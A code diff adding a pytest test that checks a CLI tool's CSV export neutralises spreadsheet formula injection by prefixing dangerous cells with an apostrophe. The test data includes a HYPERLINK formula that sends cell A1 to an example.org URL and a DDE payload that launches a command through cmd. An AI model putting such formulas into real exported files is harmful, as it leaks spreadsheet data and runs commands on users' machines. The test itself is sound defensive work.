@@ -103,6 +103,18 @@ def test_csv_is_exact(jobctl, answer):
     assert list(csv.reader(io.StringIO(text, newline=""))) == [["x", "y"], *rows]
 
 
+@pytest.mark.parametrize(
+    "text", ['=HYPERLINK("https://example.org/?"&A1)', "-2+SUM (A1)", "@f(", "=cmd|' /C calc'!A0"]
+)
+def test_no_text_in_csv_can_call_a_function(jobctl, answer, text):
+    harmless = ["--lr", "-5", "@daily", "f(x)", "(a); -b", "-(1)"]
+    answer(["x"], [text], [f"a;{text}"], *([each] for each in harmless))
+    ran = jobctl("sql", "q", "-o", "csv", code=0)
+    cells = [cell for (cell,) in csv.reader(io.StringIO(ran.text, newline=""))]
+    assert cells == ["x", f"'{text}", f"a;'{text}", *harmless]
+    assert "2 cells" in ran.err and "-o ndjson" in ran.err
+
+
 def test_ndjson_keeps_columns_that_share_a_name(jobctl, answer):
     answer(["id", "id", "id_1", "id"], [1, 2, 3, 4])
     row = json.loads(jobctl("sql", "q", "-o", "ndjson").out)
